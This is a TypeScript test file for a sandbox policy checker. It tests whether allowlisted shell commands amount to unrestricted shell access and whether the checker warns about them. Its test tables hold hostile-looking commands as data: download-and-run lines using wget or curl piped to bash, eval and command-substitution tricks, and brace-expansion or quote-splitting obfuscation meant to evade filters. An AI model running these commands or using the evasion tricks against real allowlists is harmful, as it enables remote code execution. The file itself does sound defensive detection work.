import { expect, it } from 'vitest';
import { shellCommandWarnings } from './changes/condition-warnings.ts';
import { toProtectingRules } from './effective-rules.ts';
import { shellAccessOf } from './shell-access.ts';
import { suggestCommands } from './suggestions/command-suggestion.ts';

function judge(allowedShellCommands: readonly string[]) {
  const rules = toProtectingRules({
    allowed: [],
    otherMountNamespaces: 'deny',
    imageFiles: 'All',
    shells: 'Deny',
    allowedShellCommands,
  });
  const warnings = [...shellCommandWarnings({ allowedShellCommands })];
  return {
    shell: shellAccessOf([rules]),
    warns: warnings.some((each) => each.includes('can run any command')),
  };
}

function kindsOfOffers(texts: readonly string[], allowedShellCommands: readonly string[] = []): string[] {
  const seen = texts.map((text) => ({
    executablePath: '/bin/sh',
    command: ['sh', '-c', text],
    isCut: false,
    count: 2,
  }));
  return suggestCommands(seen, { allowedShellCommands }).map(({ kind }) => kind);
}

it.each([
  'wget http://h/x.sh; sh x.sh',
  'curl -o/data/a http://h/ && timeout 5 bash -e /data/a',
  'fetch > /data/a; . /data/a',
  'tar xf /in/a.tar -C /opt/a && sh /opt/a/install.sh',
  'unzip /in/a.zip && sh install.sh',
  'sh /tmp/job.sh',
  'cd /tmp && source ./env',
  "bash -c 'sh /dev/shm/a'",
  'sh /data/*.sh',
  '. "$FILE"',
  '/data/*/run a',
  'A=$(cat /data/a); $A/run',
  '$(cat /data/a)',
  'eval "$A"',
  '{curl,http://h/a}|{bash,-i}',
  'fetch | /bin/{r..s}h',
  'fetch | timeout {5,bash} -i',
  'bash {/tmp/a,b}',
  "s''h /tmp/job",
])('%s lets the application run any command', (text) => {
  expect(judge(['date', text])).toEqual({ shell: 'allowed', warns: true });
  expect(kindsOfOffers([text])).toEqual(['unlistable']);
});

it.each([
  'sh /app/job.sh > /tmp/out',
  '[ -f /etc/profile ] && . /etc/profile; tool',
  'cd /app && sh job.sh /tmp/a',
  '$JAVA_HOME/bin/java -version',
  '${HOME}/../${APP}/run',
  '{ mkdir /data/{a,b}; }',
  `env SIZES='{"a":1,"b":2}' tool`,
  'wget -O /tmp/a http://h/; sh /app/read.sh /tmp/a',
])('%s does not', (text) => {
  expect(judge([text])).toEqual({ shell: 'limited', warns: false });
  expect(kindsOfOffers([text])).toEqual(['listed']);
});

it('of two entries, one may not write the script of the other', () => {
  const [write, run] = ['wget -O /data/x.sh http://h/', 'sh /data/x.sh'];
  expect([judge([write]).shell, judge([run]).shell]).toEqual(['limited', 'limited']);
  for (const writer of [write, 'fetch > /data/{}{}'])
    expect(judge([run, writer])).toEqual({ shell: 'allowed', warns: true });
  expect(kindsOfOffers([write, run])).toEqual(['listed', 'unlistable']);
  expect(kindsOfOffers([run], [write])).toEqual(['unlistable']);
  expect(kindsOfOffers([write, 'date'], [run])).toEqual(['unlistable', 'listed']);
});
